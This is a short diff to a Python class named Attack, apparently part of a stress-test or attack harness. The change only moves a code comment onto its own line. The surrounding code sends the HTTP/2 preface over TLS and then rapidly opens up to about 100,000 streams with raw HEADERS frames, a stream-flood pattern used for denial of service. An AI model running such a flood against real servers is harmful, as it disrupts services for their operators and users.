@@ -142,7 +142,8 @@ class Attack:
         with context.wrap_socket(plain, server_hostname="atoll") as sock:
             sock.sendall(HTTP2_PREFACE)
             for stream in range(1, 200_000, 2):
-                sock.sendall(len(block).to_bytes(3) + b"\1\4" + stream.to_bytes(4) + block)  # a HEADERS frame
+                # These bytes are a HEADERS frame.
+                sock.sendall(len(block).to_bytes(3) + b"\1\4" + stream.to_bytes(4) + block)
                 if self._over.wait(0.0003):
                     return
 
